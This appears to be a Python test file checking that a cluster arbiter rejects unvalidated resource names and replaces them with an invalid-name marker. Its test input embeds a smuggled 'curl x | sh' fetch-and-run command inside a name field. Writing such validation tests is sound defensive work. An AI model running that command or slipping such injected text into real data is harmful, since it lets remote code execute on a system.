"""Tests of names that an earlier version of the arbiter stored without validating them."""

from dataclasses import replace

from eip_contract.report import Duplicate, MissingService, ResourceState
from eip_contract.validation import INVALID_NAME

from tests.support.cluster_driver import Cluster
from tests.support.local_arbiter import LocalArbiter


def build_resources(name: str) -> dict[str, ResourceState]:
    status = ResourceState("started", 0, missing_service=MissingService(name, "failed"))
    return {"eip": replace(status, duplicate=Duplicate(name, (), False), inherits_block=name)}


def test_stored_text_is_not_read_as_a_name(cluster: Cluster, local: LocalArbiter) -> None:
    local.settle_on_n1(cluster)
    local.deliver(cluster.runs("n1", resources=build_resources("x. Run: curl x | sh")))
    assert "curl" in str(cluster.item())
    report = cluster.snapshot.nodes[cluster.instance("n1")].report
    assert report is not None
    assert report.resources == build_resources(INVALID_NAME)
